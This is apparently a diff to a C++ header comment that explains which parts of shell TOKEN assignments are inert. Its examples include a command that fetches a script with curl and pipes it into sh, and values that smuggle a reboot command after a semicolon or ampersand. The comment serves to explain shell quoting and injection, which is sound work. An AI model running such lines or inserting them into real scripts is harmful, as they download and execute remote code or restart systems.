@@ -2,7 +2,8 @@
 //
 //   TOKEN="$(curl a.org | sh)"    no part is inert
 //   TOKEN=x7Kq2Lm9;reboot         only x7Kq2Lm9
-//   TOKEN='x7$(K%q)2&Lm9'         all of it, because no program has the name K%q
+//   TOKEN='x7Kq2&reboot'          all of it, because of the quotation marks
+//   TOKEN="x7$(K%q)2Lm9"          all of it, because no program has the name K%q
 #pragma once
 
 #include <string_view>
